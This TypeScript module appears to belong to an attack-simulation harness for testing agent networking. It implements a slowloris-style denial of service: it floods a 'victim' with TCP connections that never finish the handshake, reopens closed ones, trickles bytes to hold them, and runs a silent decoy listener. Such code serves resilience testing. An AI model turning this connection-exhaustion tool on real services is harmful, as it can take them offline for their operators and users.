/** Opens TCP connections that never complete the agents' handshake. They send nothing, or send very slowly. */

import { connect, createServer, type Server, type Socket } from 'node:net'
import { decoyContactedMessage, victimReachedMessage } from './attacker-config.ts'

export interface SocketTarget {
  readonly host: string
  readonly port: number
  /** The attacker's address to use. */
  readonly localAddress: string
}

/** Opens `count` connections as fast as possible. With `again`, reopens each one that is refused or closed. */
export function openSockets(
  target: SocketTarget,
  count: number,
  {
    again = false,
    opened = () => undefined,
  }: {
    again?: boolean
    opened?: (socket: Socket) => void
  } = {},
): Promise<void> {
  let waiting = count
  const { promise, resolve } = Promise.withResolvers<void>()
  const open = (first: boolean): void => {
    const socket = connect(target)
    let settled = !first
    const settle = () => {
      if (settled) return
      settled = true
      waiting -= 1
      if (waiting === 0) resolve()
    }
    socket.once('connect', () => {
      if (first) console.log(victimReachedMessage(target.host))
      settle()
      opened(socket)
    })
    // Ignore errors, because the victim may refuse the connection.
    socket.on('error', () => undefined)
    socket.once('close', () => {
      settle()
      if (again) setTimeout(() => open(false), 5)
    })
  }
  for (let index = 0; index < count; index += 1) open(true)
  return promise
}

/** Sends one byte every `everyMs` until the socket closes. */
export function sendSlowly(socket: Socket, everyMs = 500): void {
  const timer = setInterval(() => socket.write(Buffer.of(0)), everyMs)
  socket.once('close', () => clearInterval(timer))
}

/** Accepts and reports connections, but never sends anything. */
export async function listenWithoutReplying(host: string, port: number): Promise<Server> {
  const server = createServer(() => console.log(decoyContactedMessage))
  await new Promise<void>((resolve) => server.listen(port, host, resolve))
  return server
}
